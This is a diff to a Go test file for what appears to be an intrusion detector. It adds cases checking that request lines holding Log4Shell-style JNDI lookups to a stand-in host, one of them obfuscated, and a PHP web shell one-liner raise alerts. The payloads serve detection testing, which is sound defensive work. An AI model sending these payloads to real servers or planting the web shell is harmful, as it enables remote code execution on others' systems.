@@ -29,6 +29,10 @@ func TestExploitsInAMalformedRequestLine(t *testing.T) {
 		"${jndi:ldap://evil.example/a}":                       "web-jndi-injection",
 		"GET${jndi:ldap://evil.example/a b} / HTTP/1.1":       "web-jndi-injection",
 		"%24%7Bjndi:ldap://evil.example/a%7D / HTTP/1.1":      "web-jndi-injection",
+		"x${jndi:ldap://evil.example/a}":                      "web-jndi-injection",
+		"x${jndi:ldap://evil.example/a} / HTTP/2.0":           "web-jndi-injection",
+		"${jndi:ldap:${::-/}${::-/}evil.example/a}":           "web-jndi-injection",
+		"GET http://${jndi:ldap://evil.example/a}/ HTTP/1.1":  "web-jndi-injection",
 		"get /annual report (1).pdf HTTP/1.1":                 "",
 		"GET /find?q=roads and bridges":                       "",
 	} {
@@ -105,5 +109,11 @@ func TestMalformedLinesInShortCaptures(t *testing.T) {
 		if len(missed) > 0 {
 			t.Errorf("%q: got no alert in the forms %q, want one in each", line, missed)
 		}
+	}
+}
+
+func TestCodeInPlaceOfARequestIsScanned(t *testing.T) {
+	if got := rules(alertsOf(t, "<?php system($_GET['c']); ?>\r\n\r\n", "")); !slices.Contains(got, "web-code-injection") {
+		t.Errorf("got %v, want web-code-injection", got)
 	}
 }
